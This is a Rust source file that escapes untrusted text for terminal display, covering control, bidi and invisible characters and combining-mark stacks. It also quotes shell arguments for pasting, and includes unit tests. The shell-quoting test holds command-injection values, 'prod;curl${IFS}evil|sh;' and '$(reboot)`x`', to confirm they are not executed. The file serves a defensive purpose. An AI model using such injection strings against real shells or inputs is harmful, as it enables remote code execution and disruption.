//! Which characters deceive whoever reads a text, for the plugin and the issuer; and text from outside, made safe for a terminal.

use std::fmt;

use icu_properties::{
    CodePointMapData, CodePointSetData,
    props::{DefaultIgnorableCodePoint, Emoji, GeneralCategory, NoncharacterCodePoint},
};

/// Displays text from outside. Control, format and invisible characters, such as bidi overrides, appear as `\u{…}`. So a claim or
/// an error description cannot move the cursor, reorder a line or hide text. Several spaces appear as one. Long texts are cut off.
#[derive(Clone, Debug, PartialEq, Eq)]
pub struct Escaped<T>(pub T);

impl Escaped<String> {
    /// Copies the text, for an error that owns it.
    pub fn new(text: &str) -> Self {
        Self(text.to_owned())
    }
}

impl<T: AsRef<str>> fmt::Display for Escaped<T> {
    fn fmt(&self, f: &mut fmt::Formatter<'_>) -> fmt::Result {
        const LONGEST: usize = 500;
        let mut after_space = false;
        for (shown, (c, plain)) in plainly(self.0.as_ref()).enumerate() {
            if shown == LONGEST {
                return f.write_str("…");
            }
            // A gap could fill a line, so that what follows looks like a line of this program.
            let is_space = plain && c.is_whitespace();
            match plain {
                true if is_space && after_space => {}
                true => write!(f, "{c}")?,
                false => write!(f, "{}", c.escape_unicode())?,
            }
            after_space = is_space;
        }
        Ok(())
    }
}

/// A value in a command that people paste into a shell. The value is quoted where needed: for sh, and where its characters allow it for
/// PowerShell and cmd, too. If no quotes make it safe, `word` takes its place.
pub fn argument(value: &str, word: &str) -> String {
    // What no shell interprets, and what some shell interprets within double quotes.
    let (bare, special) = match cfg!(windows) {
        true => ("/._-+:\\", "\"$`%“”„"),
        false => ("/._-+:", "\"$`%!\\“”„"),
    };
    let is_bare = |c: char| c.is_alphanumeric() || bare.contains(c);
    let is_shown = plainly(value).all(|(_, plain)| plain);
    if is_shown && !value.is_empty() && value.chars().all(is_bare) {
        value.to_owned()
    } else if is_shown && !value.contains(|c| special.contains(c)) && !value.ends_with('\\') {
        format!("\"{value}\"")
    } else if is_shown && cfg!(unix) {
        format!("'{}'", value.replace('\'', r"'\''"))
    } else {
        word.to_owned()
    }
}

/// Whether a text is one line on any terminal that has room for it, and looks like one on those that have not: something is to be
/// seen wherever something is.
pub fn is_one_line(text: &str) -> bool {
    plainly(text).all(|(_, plain)| plain) && !text.split(char::is_whitespace).any(str::is_empty)
}

/// Most combining marks on one letter. No language in use needs more, and a tall stack of marks covers the lines around it.
const MOST_MARKS: usize = 4;

/// The characters of a text, each with whether it may be shown unchanged. That needs [`is_plain`]. A combining mark must also stand
/// on a character that is not a space, as one of at most four marks.
pub fn plainly(text: &str) -> impl Iterator<Item = (char, bool)> {
    let (mut before, mut marks) = (None, 0);
    text.char_indices().map(move |(at, c)| {
        let plain = match general_category(c) {
            GeneralCategory::NonspacingMark | GeneralCategory::EnclosingMark => {
                marks += 1;
                let on_a_letter = before.is_some_and(|before: char| !before.is_whitespace());
                // U+FE0F asks for a coloured emoji, as in ⚠️. It is invisible itself, so it is allowed only after an emoji. Digits count
                // as emojis below a keycap, as in 1️⃣.
                let has_keycap = || text[at..].starts_with("\u{fe0f}\u{20e3}");
                let in_colour = c == '\u{fe0f}'
                    && before.is_some_and(|before| {
                        CodePointSetData::new::<Emoji>().contains(before)
                            && (!before.is_ascii() || has_keycap())
                    });
                on_a_letter && marks <= MOST_MARKS && (in_colour || is_plain(c))
            }
            _ => {
                marks = 0;
                is_plain(c)
            }
        };
        before = Some(c);
        (c, plain)
    })
}

/// Whether a character may be shown unchanged. Refused are those of [`is_control`], invisible and blank characters, and private ones,
/// which each font draws differently.
pub fn is_plain(c: char) -> bool {
    // The tables are slow for a person with a thousand groups.
    if c.is_ascii() {
        return !c.is_ascii_control();
    }
    !is_control(c)
        && general_category(c) != GeneralCategory::PrivateUse
        && !is_blank(c)
        && !CodePointSetData::new::<DefaultIgnorableCodePoint>().contains(c)
        && !CodePointSetData::new::<NoncharacterCodePoint>().contains(c)
}

/// Whether a character changes how the text around it looks: control and format characters, line and paragraph separators.
pub fn is_control(c: char) -> bool {
    matches!(
        general_category(c),
        GeneralCategory::Control
            | GeneralCategory::Format
            | GeneralCategory::LineSeparator
            | GeneralCategory::ParagraphSeparator
    )
}

fn general_category(c: char) -> GeneralCategory {
    CodePointMapData::<GeneralCategory>::new().get(c)
}

/// Whether a character looks like a space although no property of Unicode 17 says so: the blank pattern of Braille, blank Egyptian
/// hieroglyphs, the filler of the Khitan small script, the null notehead.
fn is_blank(c: char) -> bool {
    matches!(
        c,
        '\u{2800}' | '\u{13441}' | '\u{13442}' | '\u{16fe4}' | '\u{1d159}'
    )
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn control_and_bidi_characters_are_spelled_out_and_others_kept() {
        assert_eq!(
            Escaped("a\u{1b}[2J\n\u{202e}ü \u{34f} \u{fe01}⚠\u{fe0f} 1\u{fe0f}\u{20e3} 1\u{fe0f}")
                .to_string(),
            "a\\u{1b}[2J\\u{a}\\u{202e}ü \\u{34f} \\u{fe01}⚠\u{fe0f} 1\u{fe0f}\u{20e3} 1\\u{fe0f}"
        );
    }

    #[test]
    fn of_ascii_only_the_space_and_what_has_a_shape_is_plain() {
        assert!(('\0'..='\u{7f}').filter(|c| is_plain(*c)).eq(' '..='~'));
    }

    #[test]
    fn no_gap_fills_a_line() {
        assert_eq!(Escaped("a  \u{3000} next: b").to_string(), "a next: b");
    }

    #[cfg(unix)]
    #[test]
    fn a_shell_hands_on_each_argument_unchanged_and_runs_none() {
        for value in [
            "prod",
            "",
            "two  words",
            "https://[fd00::1]:8443",
            "prod;curl${IFS}evil|sh;",
            "$(reboot)`x`",
            "it's",
            "a\\",
            "\"!!\" 100%",
            "~root",
            "*",
            "#x",
            "“a”",
            "ärger",
        ] {
            let script = format!("printf %s {}", argument(value, "WORD"));
            let shell = std::process::Command::new("sh")
                .args(["-c", &script])
                .output()
                .unwrap();
            assert_eq!(String::from_utf8(shell.stdout).unwrap(), value, "{script}");
        }
        assert_eq!(
            argument("/home/alice/prod-4f.kit", "KIT"),
            "/home/alice/prod-4f.kit"
        );
        assert_eq!(
            argument("a b", "KIT"),
            "\"a b\"",
            "cmd and PowerShell take it, too"
        );
        for hidden in ["a\nb", "a\u{1b}[2Jb", "a\u{202e}b"] {
            assert_eq!(argument(hidden, "KIT"), "KIT", "nobody sees what they paste");
        }
    }

    #[test]
    fn long_text_is_cut() {
        assert_eq!(Escaped("x".repeat(9000)).to_string().chars().count(), 501);
    }
}
